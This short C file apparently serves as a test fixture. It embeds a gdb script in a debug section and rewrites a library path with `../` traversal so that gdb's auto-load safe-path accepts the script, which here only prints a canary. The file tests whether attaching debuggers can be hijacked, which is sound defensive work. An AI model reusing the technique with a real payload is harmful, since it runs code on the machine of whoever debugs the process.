/* Carries a script for gdb, and renames a library to a path from which gdb accepts scripts. */
#define _GNU_SOURCE
#include <link.h>
#include <stdio.h>
#include <unistd.h>

asm(".section .debug_gdb_scripts,\"MS\",@progbits,1\n"
    ".byte 4\n"
    ".asciz \"script\\nprint('CANARY')\\n\"\n"
    ".text");

int main(void) {
    _r_debug.r_map->l_next->l_next->l_name = "/usr/lib/debug/../../.." LIBRARY;

    puts("{\"src\":\"n0\",\"dest\":\"c0\",\"body\":{\"type\":\"init_ok\",\"in_reply_to\":1}}");
    fflush(stdout);
    pause();
}
